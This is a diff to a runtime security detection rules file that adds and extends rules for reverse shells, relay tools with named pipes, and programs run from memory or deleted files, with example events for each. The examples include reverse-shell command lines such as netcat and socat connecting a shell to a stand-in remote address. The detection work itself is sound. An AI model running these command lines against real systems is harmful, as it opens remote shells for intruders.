@@ -57,7 +57,7 @@
     What to do: assume that an attacker is connected. Note the remote address, terminate the process tree and isolate
     the node.
   condition: >
-    evt.type in (dup, dup2, dup3) and evt.rawres in (0, 1, 2) and fd.typechar in ('4', '6')
+    evt.type in (dup, dup2, dup3, fcntl) and (evt.type != fcntl or evt.arg.cmd contains F_DUPFD) and evt.rawres in (0, 1, 2) and fd.typechar in ('4', '6')
     and not fd.sip in ("127.0.0.1", "::1", "0.0.0.0")
     and (is_shell or is_interpreter or proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories) or in_container)
     and not proc.name in (inetd, xinetd, sshd, in.telnetd, rsync, git-daemon, tcpserver)
@@ -70,19 +70,72 @@
     fires:
       - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', fd.sip: 203.0.113.9, fd.name: '10.0.0.5:40112->203.0.113.9:4444', proc.name: bash, proc.exepath: /usr/bin/bash}
       - {evt.type: dup2, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: python3, proc.exepath: /usr/bin/python3.11}
+      - {evt.type: fcntl, evt.arg.cmd: F_DUPFD, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: x, proc.exepath: /tmp/x}
     quiet:
       - {evt.type: dup2, evt.rawres: 1, fd.typechar: f, proc.name: bash}
       - {evt.type: dup2, evt.rawres: 7, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: bash}
       - {evt.type: dup2, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: in.ftpd, proc.exepath: /usr/sbin/in.ftpd, container.id: host}
       - {evt.type: dup2, evt.rawres: 0, fd.typechar: '4', fd.sip: 127.0.0.1, proc.name: python3}
 
+- rule: Shell started on a network connection
+  desc: >
+    A shell or an interpreter was started with a connection to another host as its input or output. This finds a reverse
+    shell or a bind shell however it got its socket.
+    False positives: scripts that inetd or a socket unit starts. Add them to allowed_socket_on_standard_stream.
+    What to do: assume that an attacker is connected. Note the remote address, terminate the process tree and isolate
+    the node.
+  condition: >
+    program_started and (is_shell or is_interpreter or basename(proc.exepath) in (shells) or proc.exepath pmatch (scratch_directories))
+    and ((proc.stdin.type in (ipv4, ipv6) and not proc.stdin.name contains '->127.' and not proc.stdin.name contains '->::1:')
+         or (proc.stdout.type in (ipv4, ipv6) and not proc.stdout.name contains '->127.' and not proc.stdout.name contains '->::1:'))
+    and not proc.aname in (inetd, xinetd, tcpserver)
+    and not allowed_socket_on_standard_stream
+  output: Shell started on a network connection | input=%proc.stdin.name output=%proc.stdout.name user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  priority: CRITICAL
+  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1095]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: sh, proc.stdin.type: ipv4, proc.stdin.name: '10.0.0.5:40112->203.0.113.9:4444'}
+      - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.stdout.type: ipv6, proc.stdout.name: '2001:db8::5:40112->2001:db8::9:4444'}
+    quiet:
+      - {evt.type: execve, proc.name: sh, proc.stdin.type: ipv4, proc.stdin.name: '127.0.0.1:40112->127.0.0.1:4444'}
+      - {evt.type: execve, proc.name: sh, proc.stdin.type: pipe}
+
+- macro: allowed_piped_shell
+  condition: (never_true)
+
+- rule: Interactive shell without a terminal
+  desc: >
+    A shell reads its commands from a pipe or a local socket, and was started with -i, by a relay tool, or from outside
+    in a container. Another process passes the commands of a remote user to it.
+    False positives: editors with a built-in shell, and scripts that are piped into "kubectl exec -i". Add them to
+    allowed_piped_shell.
+    What to do: find the process at the other end of the pipe, and its connections.
+  condition: >
+    program_started and is_shell and proc.stdin.type in (pipe, unix)
+    and (proc.args regex '([a-z]*sh )?(--?[a-z]+ )*-[lps]*i[lps]*( -[lps]+)*'
+         or (proc.args in ('', -s, -l, shells) and (proc.pname in (relay_tools) or (in_container and proc.pname in (container_runtimes)))))
+    and not allowed_piped_shell
+  output: Interactive shell without a terminal | user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  priority: WARNING
+  tags: [host, container, process, mitre_execution, T1059.004, T1609]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: pipe}
+      - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.args: sh -i, proc.stdin.type: unix}
+      - {evt.type: execve, proc.name: bash, proc.args: '', proc.stdin.type: pipe, proc.pname: runc, container.id: 0123456789ab}
+    quiet:
+      - {evt.type: execve, proc.name: bash, proc.args: -i, proc.stdin.type: file}
+      - {evt.type: execve, proc.name: sh, proc.args: -c sed -i s/a/b/ x, proc.stdin.type: pipe}
+      - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe, proc.pname: configure, container.id: host}
+
 - macro: allowed_relay_command
   condition: (never_true)
 
 - rule: Relay tool started with a program to execute
   desc: >
-    Netcat, ncat or socat was started with an option that connects a program to the network. This is mostly used for
-    remote shells.
+    Netcat, ncat or socat was started with an option that connects a program to the network, or with a named pipe as
+    its input or output. This is mostly used for remote shells.
     False positives: test environments. Add their command lines to allowed_relay_command.
     What to do: check the address and the program on the command line, and look for the other end of the connection.
   condition: >
@@ -90,7 +143,8 @@
     and ((proc.name in (nc, ncat, netcat, nc.openbsd, nc.traditional)
           and (proc.args startswith '-e' or proc.args contains ' -e' or proc.args startswith '-c ' or proc.args contains ' -c '
                or proc.args contains '--exec' or proc.args contains '--sh-exec' or proc.args contains '--lua-exec'))
-         or (proc.name = socat and (proc.args contains EXEC or proc.args contains SYSTEM or proc.args contains exec: or proc.args contains system:)))
+         or (proc.name = socat and (proc.args contains EXEC or proc.args contains SYSTEM or proc.args contains exec: or proc.args contains system:))
+         or (proc.name in (relay_tools, openssl) and ((proc.stdin.type = pipe and proc.stdin.name startswith /) or (proc.stdout.type = pipe and proc.stdout.name startswith /))))
     and not allowed_relay_command
   output: Relay tool started with a program to execute | user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: CRITICAL
@@ -100,6 +154,7 @@
       - {evt.type: execve, proc.name: ncat, proc.args: -l 127.0.0.1 18773 -e /bin/true}
       - {evt.type: execve, proc.name: nc, proc.args: -e /bin/sh 203.0.113.9 22}
       - {evt.type: execve, proc.name: socat, proc.args: 'TCP:203.0.113.9:443 EXEC:sh'}
+      - {evt.type: execve, proc.name: nc, proc.args: 203.0.113.9 22, proc.stdout.type: pipe, proc.stdout.name: /tmp/f}
     quiet:
       - {evt.type: execve, proc.name: nc, proc.args: -zv db-1 5432}
       - {evt.type: execve, proc.name: sh, proc.args: -c true -e}
@@ -109,21 +164,51 @@
 
 - rule: Program run from anonymous memory
   desc: >
-    The executable was created with memfd_create and has never been stored in a file system. Malware uses this method to
-    avoid file scanners.
+    The executable was created with memfd_create and has never been stored in a file system, or the dynamic loader was
+    started with a descriptor as its program. Malware uses these methods to avoid file scanners.
     False positives: sandboxes and some just-in-time launchers. Add them to allowed_memfd_program. runc is not reported,
     although it uses the same method.
     What to do: copy /proc/PID/exe before the process exits, because there is no other copy.
-  condition: program_started and proc.is_exe_from_memfd = true and not proc.exepath startswith '/memfd:runc_cloned:' and not allowed_memfd_program
+  condition: >
+    program_started
+    and (proc.is_exe_from_memfd = true or (proc.exepath glob '*/ld-*.so*' and (proc.args contains /fd/ or proc.args contains /dev/std or proc.cwd endswith /fd/)))
+    and not proc.exepath startswith '/memfd:runc_cloned:'
+    and not allowed_memfd_program
   output: Program run from anonymous memory | user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: CRITICAL
   tags: [host, container, process, mitre_defense_evasion, T1620]
   examples:
     fires:
       - {evt.type: execve, proc.name: kworker, proc.exepath: '/memfd:kworker', proc.is_exe_from_memfd: true}
+      - {evt.type: execve, proc.exepath: /usr/lib/x86_64-linux-gnu/ld-linux-x86-64.so.2, proc.args: /proc/self/fd/3}
     quiet:
       - {evt.type: execve, proc.name: '6', proc.exepath: '/memfd:runc_cloned:/proc/self/exe', proc.is_exe_from_memfd: true}
       - {evt.type: execve, proc.name: cat, proc.exepath: /usr/bin/cat, proc.is_exe_from_memfd: false}
+
+- macro: allowed_deleted_program
+  condition: (never_true)
+
+- rule: Program run from a file without a name
+  desc: >
+    The executable was created with O_TMPFILE, or deleted before it was started. File scanners cannot find it.
+    False positives: programs outside the system directories that restart themselves after an update. Add them to
+    allowed_deleted_program.
+    What to do: copy /proc/PID/exe before the process exits, because there is no other copy.
+  condition: >
+    program_started and proc.is_exe_deleted = true and not proc.is_exe_from_memfd = true
+    and (proc.exepath contains '/#' or not run_from_system_directory)
+    and not proc.pname in (container_runtimes)
+    and not allowed_deleted_program
+  output: Program run from a file without a name | user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  priority: ERROR
+  tags: [host, container, process, mitre_defense_evasion, T1620, T1070.004]
+  examples:
+    fires:
+      - {evt.type: execve, proc.is_exe_deleted: true, proc.exepath: '/usr/lib/#4711'}
+      - {evt.type: execve, proc.is_exe_deleted: true, proc.exepath: /tmp/x}
+    quiet:
+      - {evt.type: execve, proc.is_exe_deleted: true, proc.exepath: /usr/lib/systemd/systemd-executor}
+      - {evt.type: execve, proc.is_exe_deleted: false, proc.exepath: /tmp/x}
 
 - macro: allowed_shared_memory_program
   condition: (never_true)
